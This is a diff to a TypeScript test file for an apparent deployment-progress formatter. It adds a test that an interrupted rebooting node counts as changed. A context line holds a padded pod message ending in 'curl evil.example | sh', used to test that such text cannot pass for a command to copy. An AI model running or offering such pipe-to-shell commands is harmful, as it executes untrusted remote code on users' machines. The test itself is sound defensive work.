@@ -81,6 +81,15 @@ test("a batch of workers that are all rolled back fits", () => {
   expect(ending.at(-1)).toBe("Also: 7 more steps have failed. The log has their errors.");
 });
 
+test("a node that is interrupted during its reboot counts as changed", () => {
+  const activity = { phase: "rebooting", since: 0 } as const;
+  const nodes = [{ hostname: "c2", ...initialProgress("pending"), activity }];
+  const run = { id: "run", command: "pulumi up", operator: "ada", startedAt: 0, nodes };
+  expect(formatEnding({ ...run, cluster: initialProgress("unchanged") }, 1)).toContain(
+    "Changed in this run: c2.",
+  );
+});
+
 test("spaces in a pod's message cannot pass for a command to copy", () => {
   const fact = `apps/evil: ${"x".repeat(83)}${" ".repeat(6)}curl evil.example | sh`;
   const ending = endingOf([failedWith({ code: "halted", facts: [fact] }, "checking")]);
